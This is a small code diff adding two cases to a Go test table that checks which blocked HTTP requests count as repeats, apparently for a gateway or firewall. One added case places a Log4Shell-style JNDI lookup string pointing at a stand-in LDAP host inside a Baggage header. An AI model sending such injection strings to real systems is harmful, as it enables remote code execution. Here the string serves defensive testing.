@@ -191,6 +191,8 @@ func TestOnlyAWholeBlockedRequestOfAVerifiedCallerIsARepeat(t *testing.T) {
 		{"key", series{line: "POST /search" + query, header: "Content-Type: image/png", body: "\x89PNG#"}, false},
 		{"key", series{line: "GET /search" + query + "#"}, false},
 		{"key", series{line: "GET /search" + query, header: "Cookie: n=#"}, false},
+		{"key", series{line: "GET /search" + query, header: "X-AppGW-Trace-Id: #"}, true},
+		{"key", series{line: "GET /search", header: "Baggage: ${jndi:ldap://a.example/#}"}, false},
 		{"imported key", series{line: "GET /search" + query}, false},
 		{"key", series{line: "GET /open" + query}, false},
 	} {
